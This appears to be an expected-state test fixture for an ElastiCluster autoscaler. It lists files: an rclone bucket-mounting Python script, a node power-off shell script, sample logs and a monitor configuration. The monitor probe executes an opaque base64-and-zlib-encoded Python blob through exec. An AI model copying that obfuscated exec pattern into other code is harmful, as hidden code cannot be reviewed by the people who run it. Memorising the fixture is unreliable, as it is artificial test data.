            def directory(self) -> Path:
                return SETTINGS / escape(self.mount)

            @property
            def cache(self) -> Path:
                """Named after the destination, so that an edit cannot send pending uploads elsewhere."""
                destination = json.dumps([self.service, self.endpoint, self.path, self.mount])
                return CACHES / hashlib.sha256(destination.encode()).hexdigest()[:16]


        def escape(mount: str) -> str:
            """Escape a mount point like ``systemd-escape --path``."""
            return re.sub(r"^\.|-", lambda match: f"\\x{ord(match[0]):02x}", mount[1:]).replace("/", "-")


        def run(*command: str, timeout: float | None = None) -> tuple[bool, str]:
            """Return whether a command succeeded, and its output."""
            try:
                done = subprocess.run(
                    command, input="", capture_output=True, errors="replace", timeout=timeout, check=False
                )
            except subprocess.TimeoutExpired:
                return False, f"no response within {timeout} seconds"
            return done.returncode == 0, done.stdout + done.stderr


        def summarize(bucket: Bucket, output: str) -> str:
            """Return the last message in rclone's output as one line, without the key."""
            message = re.split(r"(?m)^(?:\d{4}/\d\d/\d\d [\d:]+ |<\d>)", output.strip())[-1]  # "<3>" in a service
            for text in bucket.key.values():
                message = message.replace(text, "********")
            return " ".join(message.split())[:500]


        def build_rclone_command(bucket: Bucket) -> list[str]:
            """Rclone takes an ETag for an MD5 sum, which is wrong for S3 objects that are encrypted with KMS.

            S3 itself still checks uploads. A backend's options belong in the configuration file: as a flag or an
            environment variable, each renames the remote, and with it the cache directory that `list_pending` reads.
            """
            return ["rclone", "--ignore-checksum"] if bucket.service == "s3" else ["rclone"]


        def build_rclone_config(bucket: Bucket) -> str:
            has_identity = not bucket.key and bucket.access != "public"
            options = {"env_auth": str(has_identity).lower(), "no_check_bucket": "true"}
            if bucket.service == "s3":
                options.update(
                    type="s3",
                    provider="Other" if bucket.endpoint else "AWS",
                    endpoint=bucket.endpoint,
                    region=bucket.region,
                    acl="" if bucket.endpoint else "bucket-owner-full-control",  # also accepted if ACLs are disabled
                    use_multipart_etag="false",  # see `build_rclone_command`
                    access_key_id=bucket.key.get("id", ""),
                    secret_access_key=bucket.key.get("secret", ""),
                )
            else:
                key = bucket.key
                account = key and {"type": "service_account", "client_email": key["id"], "private_key": key["secret"]}
                options.update(
                    type="google cloud storage",
                    bucket_policy_only="true",
                    anonymous=str(bucket.access == "public").lower(),
                    service_account_credentials=json.dumps(account) if account else "",
                )
            return "".join(["[bucket]\n", *(f"{name} = {value}\n" for name, value in options.items() if value)])


        def save(bucket: Bucket) -> None:
            SETTINGS.mkdir(mode=0o700, parents=True, exist_ok=True)
            bucket.directory.mkdir(exist_ok=True)
            (bucket.directory / "rclone.conf").write_text(build_rclone_config(bucket))
            (bucket.directory / "new").write_text(json.dumps(bucket._asdict()))
            (bucket.directory / "new").replace(bucket.directory / "bucket.json")


        def load() -> dict[str, Bucket]:
            buckets = (Bucket(**json.loads(path.read_text())) for path in sorted(SETTINGS.glob("*/bucket.json")))
            return {bucket.mount: bucket for bucket in buckets}


        def explain(bucket: Bucket, output: str, *, writing: bool) -> str:
            if BAD_KEY_RE.search(output):
                return f"{bucket} rejected the key in bucket_key_file as invalid"
            if REGION_RE.search(output):  # S3 also denies the region lookup, even for most public buckets
                named = OPT_IN_REGION_RE.search(output)
                advice = f"{SET_REGION}{named[1]}" if named else "set bucket_region to its region"
                return f"{bucket} is not in region {bucket.region or 'us-east-1'}: {advice}"
            if DENIED_RE.search(output):
                who = "the key in bucket_key_file" if bucket.key else "the instance's identity"
                needs = f"{who} needs {PERMISSIONS[bucket.service, writing]}"
                if writing:
                    return f"{bucket} denied writing: {needs}, or mount the bucket with :ro"
                return f"{bucket} denied access: {'it is not public' if bucket.access == 'public' else needs}"
            if MISSING_RE.search(output):
                return f"{bucket} does not exist: create it, or check its name, bucket_endpoint and bucket_region"
            if cause := NO_CONNECTION_RE.search(output):
                advice = "that server, and bucket_endpoint" if bucket.endpoint else "the node's network"
                output = f"cannot connect to its server ({cause[0]}); check {advice}"
            return f"{bucket} is {'not writable' if writing else 'unavailable'}: {summarize(bucket, output)}"


        def probe(bucket: Bucket, *, write: bool, strict: bool = False) -> str:
            """Return why a bucket is unusable, or an empty string. rclone itself would mount it regardless.

            Unless `strict`, a failed write counts only if it was denied: throttling must not end a wait for uploads.
            """
            with tempfile.NamedTemporaryFile("w", dir="/run") as config:
                config.write(build_rclone_config(bucket))
                config.flush()
                rclone = [
                    *build_rclone_command(bucket),
                    f"--config={config.name}",
                    "--retries=1",
                    "--low-level-retries=3",
                ]
                suffix = f"-{uuid.uuid4().hex}" if strict else ""  # a write can fail if another node deletes the file
                name = f"bucket:{bucket.path}/{PROBE}{suffix}"
                listed, output = run(*rclone, "lsf", f"{name}/", timeout=PROBE_SECONDS)  # the top level may be huge
                if not listed:
                    return explain(bucket, output, writing=False)
                if write and bucket.access == "rw":
                    written, output = run(*rclone, "copyto", "--no-check-dest", __file__, name, timeout=PROBE_SECONDS)
                    if not written and (strict or DENIED_RE.search(output)):
                        return explain(bucket, output, writing=True)
                    run(*rclone, "deletefile", name, timeout=PROBE_SECONDS)
            return ""


        def is_empty(bucket: Bucket) -> bool:
            """Return whether a saved bucket has no files. A listing that takes long has many."""
            config = f"--config={bucket.directory}/rclone.conf"
            return run("rclone", "--quiet", config, "lsf", f"bucket:{bucket.path}/", timeout=5) == (True, "")


        def get_mounted_type(mount: str) -> str:
            """Return the type of the file system at a mount point, without accessing it."""
            rows = (line.split() for line in Path("/proc/self/mounts").read_text().splitlines())
            return {row[1]: row[2] for row in rows}.get(mount, "")


        def read_log(since: float, selector: str) -> str:
            return run("journalctl", selector, f"--since=@{since:.6f}", "--output=cat", "--quiet")[1]


        def allow_mounts(mounts: list[str]) -> None:
            """Add the mount points to the AppArmor profile of fusermount3, which rclone uses even as root.

            Ubuntu's profile allows little beyond ``/mnt``. Rules for former mount points are removed.
            """
            if not PROFILE.exists():
                return
            old = LOCAL_RULES.read_text() if LOCAL_RULES.exists() else ""
            lines = [f"{line}\n" for line in old.splitlines() if not f"{line}\n".endswith(RULE_MARK)]
            for mount in mounts:
                lines += [f"mount fstype=fuse.rclone -> {mount}/,{RULE_MARK}", f"umount {mount}/,{RULE_MARK}"]
            if not mounts and RULE_MARK not in old:
                return
            if "".join(lines) != old:
                new = LOCAL_RULES.with_name(f".{LOCAL_RULES.name}.new")
                new.parent.mkdir(exist_ok=True)
                new.write_text("".join(lines))
                new.replace(LOCAL_RULES)
                print("changed")
            if is_profile_loaded():  # also if the file is unchanged: an earlier run may have been interrupted here
                reloaded, output = run("apparmor_parser", "--replace", str(PROFILE))
                if not reloaded:
                    raise BucketError(f"AppArmor could not reload {PROFILE}: {' '.join(output.split())}")


        def is_profile_loaded() -> bool:
            try:
                return PROFILE.name in LOADED_PROFILES.read_text().split()
            except OSError:  # AppArmor is off, or this is a container
                return False


        def start(bucket: Bucket) -> None:
            began = time.time()
            if not run("systemctl", "start", bucket.unit)[0]:
                errors = re.findall(r"(?im)^.*(?:error|fatal|fuse).*", read_log(began, f"--unit={bucket.unit}"))
                reason = summarize(bucket, errors[-1]) if errors else f"see `journalctl --unit='{bucket.unit}'`"
                raise BucketError(f"{bucket} could not be mounted at {bucket.mount}: {reason}")


        def list_pending(bucket: Bucket) -> list[str]:
            """Return the files that have not been uploaded, according to rclone's cache.

            Unlike rclone's control port, the cache needs no authentication, and is also there if rclone has died.
            """
            pending = []
            for remote in bucket.cache.glob("vfsMeta/bucket*"):  # the environment can give the name a suffix
                root = remote / bucket.path
                for path in (Path(directory, name) for directory, _, names in os.walk(root) for name in names):
                    with contextlib.suppress(FileNotFoundError):
                        if not re.search(rb'"Dirty":\s*false', path.read_bytes()):  # or it is being rewritten
                            pending.append(str(Path(bucket.mount, path.relative_to(root))))
            return sorted(pending)


        def iter_open_files() -> Iterator[str]:
            for process in filter(str.isdecimal, os.listdir("/proc")):  # noqa: PTH208 - Path.glob follows the links
                with contextlib.suppress(OSError), os.scandir(f"/proc/{process}/fd") as links:
                    for link in links:
                        with contextlib.suppress(OSError):
                            yield os.readlink(link)  # noqa: PTH115 - Python 3.8


        def wait_for_uploads(bucket: Bucket, seconds: float) -> list[str]:
            """Wait for the files that are pending now, since running jobs may never stop adding more."""
            deadline, pending = time.monotonic() + seconds, {*list_pending(bucket)}
            while pending and time.monotonic() < deadline:
                time.sleep(0.5)
                pending.intersection_update(list_pending(bucket))
            return sorted(pending)


        def list_upload_errors(bucket: Bucket) -> list[str]:
            """Return the recent errors of the current rclone process."""
            invocation = run("systemctl", "show", "--property=InvocationID", "--value", bucket.unit)[1].strip()
            log = read_log(time.time() - MAX_RETRY_DELAY, f"_SYSTEMD_INVOCATION_ID={invocation}")
            return re.findall(r"(?m)^.*failed to upload.*", log)


        def flush(bucket: Bucket, *, may_restart: bool) -> str:
            """Wait a little for the uploads, and return a ``pending`` or ``failed`` line if any remain."""
            pending = wait_for_uploads(bucket, FLUSH_SECONDS)
            if not pending:
                return ""
            reason = "still open for writing" if {*pending} <= {*iter_open_files()} else probe(bucket, write=True)
            errors = [] if reason else list_upload_errors(bucket)
            if errors and may_restart:  # the cause may be gone, so skip rclone's delay before the next attempt
                run("systemctl", "restart", bucket.unit)
            elif errors:
                reason = summarize(bucket, errors[-1])
            files = f"{pending[0]!a} and {len(pending) - 1} more" if len(pending) > 1 else ascii(pending[0])
            return f"failed {files} not uploaded: {reason}" if reason else f"pending {files} not uploaded yet"


        def unmount(bucket: Bucket, *, keep_cache: bool) -> str:
            """Remove a mount and its key unless it is in use, and return why it was kept.

            With `keep_cache`, the next mount takes over the pending uploads, for example with a new key.
            """
            if not keep_cache and (line := flush(bucket, may_restart=False)):
                return line.partition(" ")[2]
            if get_mounted_type(bucket.mount) == "fuse.rclone" and not run("umount", bucket.mount)[0]:
                return "it is in use"
            run("systemctl", "disable", "--now", bucket.unit)
            if not keep_cache and list_pending(bucket):  # written at the last moment
                run("systemctl", "enable", "--now", bucket.unit)
                return "it is in use"
            shutil.rmtree(bucket.directory)
            if not keep_cache:
                shutil.rmtree(bucket.cache, ignore_errors=True)
            return ""


        def build_buckets(settings: dict[str, Any]) -> Iterator[Bucket]:
            key = settings["key"]
            for entry in settings["buckets"]:
                uses_key = key.get("service") == entry["service"] and entry["access"] != "public"
                is_s3 = entry["service"] == "s3"
                yield Bucket(
                    **{**entry, "path": unquote(entry["path"])},
                    endpoint=settings["endpoint"] if is_s3 else "",
                    region=settings["region"] if is_s3 else "",
                    key={"id": key["id"], "secret": key["secret"]} if uses_key else {},
                )


        def check_new(bucket: Bucket, current: dict[str, Bucket]) -> Bucket:
            """Return a usable bucket, with its region added if rclone cannot find that by itself."""
            path = Path(bucket.mount)
            if bucket.mount not in current and (get_mounted_type(bucket.mount) or any(path.glob("*"))):
                raise BucketError(f"{path} is already in use, and mounting would hide its files; choose another path")
            old = current.get(bucket.mount)
            is_new = old is None or old._replace(key=bucket.key) != bucket  # a full bucket's key can still be rotated
            if problem := probe(bucket, write=bucket != old, strict=is_new):
                if not bucket.region and (named := re.search(rf": {SET_REGION}([\w-]+)$", problem)):
                    return check_new(bucket._replace(region=named[1]), current)
                raise BucketError(problem)
            return bucket


        def apply(settings: dict[str, Any]) -> None:
            """Apply new settings. If any bucket is unusable, the node keeps all of its old ones."""
            current = load()
            wanted = {bucket.mount: check_new(bucket, current) for bucket in build_buckets(settings)}
            for old in current.values():
                new = wanted.get(old.mount)
                if new != old:
                    keep_cache = new is not None and new.cache == old.cache and new.access == "rw"
                    if reason := unmount(old, keep_cache=keep_cache):
                        print(f"warning {old.mount} keeps its old settings: {reason}. Rerun `setup` afterwards.")
                        wanted[old.mount] = old
                    else:
                        print("changed")
            allow_mounts([*wanted])
            for bucket in wanted.values():
                if not (bucket.directory / "bucket.json").exists():
                    save(bucket)
                    print("changed")
                    if bucket.access != "rw" and is_empty(bucket):  # a mistyped prefix is no error to the service
                        print(f"warning {bucket} is empty, and so is {bucket.mount}; check its name")
                run("systemctl", "enable", "--no-reload", bucket.unit)
                start(bucket)
            run("systemctl", "restart", "--no-block", MONITOR)  # only workers have it


        def check() -> None:
            for bucket in load().values():
                start(bucket)
                if problem := probe(bucket, write=False):
                    raise BucketError(problem)


        def is_mount_alive(mount: str) -> bool:
            """Return whether rclone answers at a mount point. This sends no request to the bucket."""
            if get_mounted_type(mount) != "fuse.rclone":
                return False
            # Unlike `run`, this does not wait for a process that the mount blocks.
            stat = subprocess.Popen(["stat", "-f", mount], stdout=subprocess.DEVNULL, stderr=subprocess.DEVNULL)
            try:
                return not stat.wait(HANG_SECONDS)
            except subprocess.TimeoutExpired:
                stat.kill()
                return False


        def iter_faults() -> Iterator[str]:
            """Yield a bucket's current fault or an empty string, every few seconds until there are no buckets."""
            due: dict[str, float] = {}
            failures = dict.fromkeys(load(), int(FAULT.exists()))  # of listings in a row; one may be transient
            while buckets := load():
                faults = [f"the mount at {mount} is down" for mount in buckets if not is_mount_alive(mount)]
                for mount, bucket in buckets.items():
                    if not faults and time.monotonic() >= due.get(mount, 0):
                        problem = probe(bucket, write=False)
                        if problem and not failures.get(mount):
                            print(problem, flush=True)
                        failures[mount] = failures.get(mount, 0) + 1 if problem else 0
                        due[mount] = time.monotonic() + (RELISTING_SECONDS if problem else LISTING_SECONDS)
                    if failures.get(mount, 0) > 1:
                        faults.append(f"the bucket at {mount} cannot be listed")
                yield faults[0] if faults else ""
                time.sleep(MONITOR_SECONDS)
            yield ""


        def monitor(*gate: str) -> None:
            """Keep the node closed during a fault, even if someone reopens it. Retry until the scheduler answers."""
            is_open = False  # unknown, since the scheduler remembers a closed node across reboots
            for fault in iter_faults():
                if fault:
                    FAULT.write_text(f"{fault}\n")
                else:
                    FAULT.unlink(missing_ok=True)
                if fault or not is_open:
                    is_open = run(*gate, fault, timeout=60)[0] and not fault


        def serve(bucket: Bucket, user: str = "root") -> None:
            # Everyone has access, but the kernel lets only the owner copy permissions, as `sed -i` does.
            owner = pwd.getpwnam(user)
            if get_mounted_type(bucket.mount) == "fuse.rclone":  # left by a process that died
                run("umount", "--lazy", bucket.mount)
            Path(bucket.mount).mkdir(parents=True, exist_ok=True)
            CACHES.mkdir(mode=0o700, exist_ok=True)
            options = [
                f"--config={bucket.directory}/rclone.conf",
                f"--cache-dir={bucket.cache}",
                "--allow-other",
                "--umask=000",
                f"--uid={owner.pw_uid}",
                f"--gid={owner.pw_gid}",
                "--dir-cache-time=10s",  # how soon other nodes' files appear
                "--use-server-modtime",  # saves a request per file in listings
                "--vfs-write-back=1s",
                "--vfs-cache-max-age=1m",
                "--vfs-cache-mode=writes" if bucket.access == "rw" else "--read-only",
                *(["--no-checksum"] if bucket.service == "s3" else []),  # when reading
            ]
            command = [*build_rclone_command(bucket), "mount", *options, f"bucket:{bucket.path}", bucket.mount]
            os.execvp(command[0], command)  # noqa: S606


        def main(command: str, argument: str = "", *others: str) -> None:
            os.umask(0o022)
            if command == "apply":
                apply(json.load(sys.stdin))
            elif command == "check":
                check()
            elif command == "flush":
                for bucket in load().values():
                    print(flush(bucket, may_restart=argument == "first"))
            elif command == "monitor":
                monitor(argument, *others)
            elif command == "serve":
                serve(load()[argument], *others)
            elif command == "stop" and run("systemctl", "is-system-running")[1].strip() == "stopping":
                wait_for_uploads(load()[argument], SHUTDOWN_SECONDS)


        if __name__ == "__main__":
            try:
                main(*sys.argv[1:])
            except (BucketError, OSError) as error:
                sys.exit(str(error))
    /var/lib:
      mode: '755'
    /var/lib/elasticluster-autoscaler:
      mode: '700'
    /var/lib/elasticluster-autoscaler/identity:
      mode: '700'
    /var/lib/elasticluster-autoscaler/inputs:
      mode: '700'
    /var/lib/elasticluster-autoscaler/inputs/549c5505fc23a506:
      mode: '700'
    /var/lib/elasticluster-autoscaler/inputs/549c5505fc23a506/.complete:
      mode: '600'
      text: 4aa995303d3b22fe1831b4d244dec45ec0d9ee3486f4853db7d557b8b3dcebcc
    /var/lib/elasticluster-autoscaler/inputs/549c5505fc23a506/user_key.pub:
      mode: '644'
      text: $PUBLIC_KEY
    /var/lib/elasticluster-autoscaler/key:
      mode: '600'
      text: $PRIVATE_KEY
    /var/lib/elasticluster-autoscaler/service.json:
      mode: '600'
      text: |-
        {
         "cloud_type": "tests.simulation.frontends:ManagedProvider",
         "cloud_args": {},
         "cloud_section": "test",
         "environment": {},
         "key_name": "a-d3397257",
         "public_key_path": "/var/lib/elasticluster-autoscaler/inputs/549c5505fc23a506/user_key.pub",
         "paths": {},
         "setup_digest": "24448f572a65b3556edacae7f1ea9cd7129806f392373a80a6c779e8615d2cfd",
         "image_keys": {
          "compute": "71a403fd7312f6375e4ee8fbc07041fea39247cc163d690729df6d8cecc6bde7"
         },
         "packages": {
          "compute": []
         }
        }
    /var/lib/elasticluster-autoscaler/storage:
      mode: '700'
    /var/lib/elasticluster-autoscaler/storage/.history:
      mode: '700'
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae:
      mode: '700'
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/.lock:
      mode: '600'
      text: ''
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/cluster.json:
      mode: '600'
      text: |
        {"version": 1, "uuid": "d3397257-aab8-4fdb-a83c-3db0b7a602ae", "name": "a", "template": "a", "created": 1767225600.0}
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/events-1.jsonl:
      mode: '600'
      text: |
        {"time":1767225660,"kind":"scaling","level":"info","message":"Add 2 compute nodes: no room for queued jobs such as 101, 102"}
        {"time":1767225660,"kind":"scaling","level":"info","message":"Added compute001, compute002","nodes":["compute001","compute002"]}
        {"time":1767232920,"kind":"scaling","level":"info","message":"Remove compute002: idle for 3600 s","nodes":["compute002"]}
        {"time":1767232920,"kind":"scaling","level":"info","message":"Removed compute002","nodes":["compute002"]}
        {"time":1767232980,"kind":"scaling","level":"info","message":"Add 1 compute node: no room for queued jobs such as 103"}
        {"time":1767232980,"kind":"node","level":"error","message":"compute002 failed: setup: no such package","nodes":["compute002"],"details":{"instance_id":"toy-4","lost":false,"evidence":"evidence/compute002-2ab32f00-1799103296051.txt"}}
        {"time":1767232980,"kind":"scaling","level":"info","message":"Remove compute002: setup: no such package","nodes":["compute002"]}
        {"time":1767232980,"kind":"scaling","level":"info","message":"Removed compute002","nodes":["compute002"]}
        {"time":1767232980,"kind":"scaling","level":"warning","message":"Could not add some nodes to cluster 'a':\n  compute002: setup: no such package","details":{"key":"28da59724d01"}}
        {"time":1767232995,"kind":"scaling","level":"warning","message":"waiting to retry adding compute nodes: setup: no such package","details":{"key":"dec68576ade3"}}
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/evidence:
      mode: '700'
    ? /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/evidence/compute002-2ab32f00-1799103296051.txt
    : mode: '600'
      text: |
        compute002 failed: setup: no such package
        Instance toy-4, small, any
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/instances.json:
      mode: '600'
      text: '{"toy-1": [[0, 1767232980, 0, "small", false, ""]], "toy-2": [[0, 1767232980,
        0, "small", false, ""]], "toy-4": [[0, 1767232980, 1767232980, "small", false,
        ""]]}'
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/jobs.jsonl:
      mode: '600'
      text: |
        {"system":"slurm","id":"101","user":"alice","name":"fold","state":"running","nodes":"","submitted":1767225660,"started":1767225660,"cpus":2,"elapsed":3600}
        {"system":"slurm","id":"102","user":"alice","name":"align","state":"completed","nodes":"","submitted":1767225660,"started":1767225660,"ended":1767229260,"cpus":2,"elapsed":3600}
        {"queries":{"slurm":{"time":1767232995,"ending":false,"cursor":0,"missing":[],"error":""}},"trimmed":false,"damaged":false}
    /var/lib/elasticluster-autoscaler/storage/.history/d3397257-aab8-4fdb-a83c-3db0b7a602ae/usage.json:
      mode: '600'
      text: |
        {"time": 1767232995, "final": false, "began": 1767225600.0, "last_running": 1767232995, "nodes": 2, "counted": true, "node_hours": 6.108333333333333, "node_hours_accuracy": "about", "billed": true, "cost": 12.216666666666667, "cost_accuracy": "about", "currency": "", "hourly": 4.0, "earlier_node_hours": 0, "earlier_cost": 0, "earlier_incomplete": false, "assumed_node_hours": 0.0, "assumed_cost": 0.0, "unattended": false}
    /var/lib/elasticluster-autoscaler/storage/a.known_hosts:
      mode: '600'
      text: |
        frontend001,127.10.0.1 ssh-ed25519 AAAA
        compute001,127.10.0.2 ssh-ed25519 AAAA
    /var/lib/elasticluster-autoscaler/storage/a.trace.jsonl:
      mode: '600'
      text: |
        {"version": 1, "action": "autoscale", "started": 1767232980}
        {"call": "list machines", "at": 0.101, "seconds": 0.0, "failed": false}
        {"phase": "preflight", "nodes": 3, "at": 0.102}
        {"call": "list prepared images", "at": 0.104, "seconds": 0.0, "failed": false}
        {"ended": "preflight", "at": 0.105}
        {"phase": "create", "nodes": 1, "at": 0.313}
        {"call": "make machines", "at": 0.315, "seconds": 0.0, "failed": false}
        {"node": "compute002", "phase": "create", "at": 0.318, "failed": false}
        {"ended": "create", "at": 0.318}
        {"phase": "boot", "nodes": 1, "at": 0.319}
        {"call": "list machines", "at": 0.319, "seconds": 0.0, "failed": false}
        {"node": "compute002", "phase": "boot", "at": 0.319, "failed": false}
        {"ended": "boot", "at": 0.319}
        {"phase": "connect", "nodes": 1, "at": 0.319}
        {"node": "compute002", "phase": "connect", "at": 0.323, "failed": false}
        {"ended": "connect", "at": 0.323}
        {"phase": "setup", "nodes": 1, "at": 0.606}
        {"node": "compute002", "phase": "setup", "at": 0.606, "failed": true}
        {"ended": "setup", "at": 0.764}
        {"call": "list machines", "at": 0.989, "seconds": 0.0, "failed": false}
        {"call": "list machines", "at": 1.272, "seconds": 0.0, "failed": false}
        {"phase": "leave", "nodes": 1, "at": 1.273}
        {"node": "compute002", "phase": "leave", "at": 1.273, "failed": false}
        {"ended": "leave", "at": 1.273}
        {"call": "list machines", "at": 1.273, "seconds": 0.0, "failed": false}
        {"phase": "stop", "nodes": 1, "at": 1.281}
        {"call": "change the machine 'toy-4'", "at": 1.281, "seconds": 0.0, "failed": false}
        {"node": "compute002", "phase": "stop", "at": 1.289, "failed": false}
        {"ended": "stop", "at": 1.289}
        {"seconds": 1.508, "cpu": 0.479, "error": ""}
    /var/lib/elasticluster-autoscaler/storage/d3397257-aab8-4fdb-a83c-3db0b7a602ae.autoscaler:
      mode: '644'
      text: '{"pid": 7017, "started": 1, "finished": 1, "summary": "", "error": "",
        "exit_code": 0, "failures": 0}'
    /var/lib/elasticluster-limits:
      mode: '755'
    /var/lib/elasticluster-limits/awake-until:
      mode: '644'
      text: |
        0
    /var/lib/elasticluster-limits/check.sh: &id012
      mode: '644'
      text: |
        #!/bin/sh
        state=/var/lib/elasticluster-limits run=/run/elasticluster-limits
        now=$(date +%s)
        mkdir -p $run
        [ -s $run/booted ] || echo "$now" >$run/booted
        read -r booted <$run/booted
        mkdir -p $state/boots
        touch -d "@$now" "$state/boots/$booted"
        read -r delay grace <$state/delays
        read -r due reason <<END
        $(grep -hs '^[0-9]' $state/deadlines $run/idle | sort -n)
        END
        [ -n "$due" ] || due=$((now + 86400))
        [ -e $run/current ] || [ "$due" -ge $((booted + grace)) ] || due=$((booted + grace))

        announce() { # once per key
          [ ! -e "$run/announced-$1" ] || return 0
          : >"$run/announced-$1"
          echo "<5>$2"
          echo "$2" | timeout 5 wall
        }

        override() { # UNIT LINE...
          directory=/run/systemd/system/$1.d
          shift
          mkdir -p "$directory"
          printf '%s\n' "$@" >"$directory/limits.conf"
        }

        if [ "$now" -lt "$due" ]; then
          if [ -e $run/stopped ]; then # the deadline moved at the last moment
            xargs systemctl start --no-block <$run/stopped
            rm $run/stopped
          fi
          if [ "$reason" != idle ] && [ $((due - now)) -le 600 ]; then
            announce "$due" "ElastiCluster: the $reason runs out at $(date -d "@$due"). This node will then power off."
          fi
          exit 0
        fi

        announce "$due-now" "ElastiCluster: powering off ($reason). Running jobs will be terminated."
        grep -s . $state/stop-first | while read -r unit; do
          if systemctl -q is-active "$unit"; then
            echo "$unit" >>$run/stopped
            systemctl stop --no-block "$unit"
          fi
        done
        [ "$now" -ge $((due + delay)) ] || exit 0

        echo "elasticluster-power-off $reason $now" >$run/reason
        echo "$now" >$state/powered-off
        grep -s . $state/kill-jobs | while read -r unit; do
          case $unit in
            *.scope) override "$unit" '[Scope]' TimeoutStopSec=5 ;;
            *) override "$unit" '[Service]' KillMode=control-group TimeoutStopSec=5 ;;
          esac
        done
        override poweroff.target '[Unit]' JobTimeoutSec=180 JobTimeoutAction=poweroff-force
        systemctl daemon-reload
        systemctl start --no-block --job-mode=replace-irreversibly poweroff.target || systemctl poweroff --force
    /var/lib/elasticluster-limits/cluster: &id013
      mode: '644'
      text: |
        d3397257-aab8-4fdb-a83c-3db0b7a602ae
    /var/lib/elasticluster-limits/deadlines:
      mode: '644'
      text: |
        serial 1767232980000 60.0
        1767276000 budget
        1767312000 lifetime
    /var/lib/elasticluster-limits/delays:
      mode: '644'
      text: |
        135 900
    /var/lib/elasticluster-limits/kill-jobs: &id014
      mode: '644'
      text: |
        slurmd.service
        slurmstepd.scope
    /var/lib/elasticluster-limits/monitor.json:
      mode: '644'
      text: |
        {"cluster": "d3397257-aab8-4fdb-a83c-3db0b7a602ae", "coordinator": null, "port": 288, "idle": 7200.0, "job_processes": ["slurmstepd: ["], "probes": [{"argv": ["/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJylW213o0ay/p5f0UvOnMCMzGiSTc493lV2HVtOnHgsryxnN0fWFQhaFjEClgZ7tJb/+32quhuQ7Jlscn2SCJqmq7pen6omybrIy0qojfpsmZciC9eyJ4qwWvWEyusykiLJxNT9QqahqpIorVUlS79Iw80iz++Un+WxTJPFFz3xhbn0iw3dfS7Kerk8FFn+7/BQnF1c9vvvemLyZf+dOMCjTIk8E/SKuskcx/lBpoUslWAmMHqgklgKFZVJUSnwIrNKhGme3YqHpFoJGUYr89QXl5tqhcW+8v8HE6swi8MyFuCkDMsNqKQbHwRusptsWeZrMZ8v66ou5XwuEr35MMvyKqySPFM0y4xGeVbJDxXWaYZ+VXn7PFfNpaoXRZlHUnWGNu11JdfFMkllO5CspeEmytNURkzbDxeRZek4TNNwkUIXZ5B356rKS/MmKQnM2TcucWueVJsigaDMg6Ns0xMX0Gs8qQtaZ7Ip5M9hSVudiIG9dZ2J49HY+ehqMv9+fHQ8xMN3fSE+h/QhjFiJhawepMxEtZKieshFvlCyvNeSE/lShCLNFcSUL2ihmyyC0SgxlqpOK7dlwTu8yQT+oJUJVsrrKsrXUi+AqzU06IsgkGWZl0EgEoXxPJMHaZJJsYaUw1tsA0KtSL2QfkSit0qmlUsJDWcR7OgQ9lvpQVXFIHWI37IZAI3OAFPs3JOe4jm/BGtPu5s6x0Z/zBcv7+qIRAAphRWLiiypJD2XsEpVYTuKPCCDknpiUVd6ZoIHD3l5h1lxLhW8oBJ3Wf7g200FcaKg9GgVCFxVeLtO1AoziQbJ/AteFt6C9Wk1+IIxNl7Rb/izKyZxZ7MZS6u5tcQ6Q6X8dy1rSdbYCoTnyiXcCvPmc1fJdOmJg2/pNSORViNi6ZBkHmmSn8RPpFsSiYyfyUTPIaaexCokcQjjYxwjksrR6iDaeNHVpF4b+2Gue7x3Vt8yzSFismcKEXGS8QQMOA4GktssTJuRyXD8HqO3ZV4Xep/kJWUNl+WNaXtutT2us9ZwBf1rNks6KHlyj6MWOBFlmChyzjAT8kMkC/IdkSwxVyzDJFWNts+Wxnb0sgmpM0lTKyQRLhEORGB2GFgf7dFKNJkCZqB3FrBFhKVkjqJVksalJKrGrningX4L4XSMGA+6paxBUIk7ohpqcQgIMc84KUBpYUw+m8qq4nBTQU9ZnEpxdfb92cWka250kRc6TgzEdOkcHGjWBo/69wkCxyDROuCdDb7GyGt3OiPhaNoyVVJMMQv6lzSUxc7Mm+nVw/L2npZ2jEDobUORNF666/CDa571RN9/53m9xlpm1ozDmGPMgA3HX+fwwTxLItcTb6wtmak5T2sDv082SExAAVlRVwO2sp6IwoKTDd6kUTKjno4zauCUEok0kuA1WsnobnAaYoueDU5hVZO0iJTfBrS9yERMmJmw7i//LOAbrhn500D02R6f7ebbZq8exXedoy/Px1/2+39GejZbdd8ZXkzMtczouIkfpF8slpfNMF7qDi+dRyPhaX/2BINPyNM5gRsWH/Xvk9MJwCCz9yLvlvKEsfpH69d+f/lkLd8hS2nlwtZiGPdVkSYVbVe53vTg3aybJWx+0pz0unvpdfdr1NbsD9TMJpgUBZKGutfGJq149w8Epr0oSpFGM9wEG4r4DeDRhHokdxK0FjM5vGa78UMdkUCBLNay1XA0aHyEudFmbMwAO9Yv+zpRttEdaMcnom73eWf+nlrM6HM76r7u7SipfYV90Eq3QFp1kZXKzWGDmabTGUDObF/IPVFnCGjdeTQ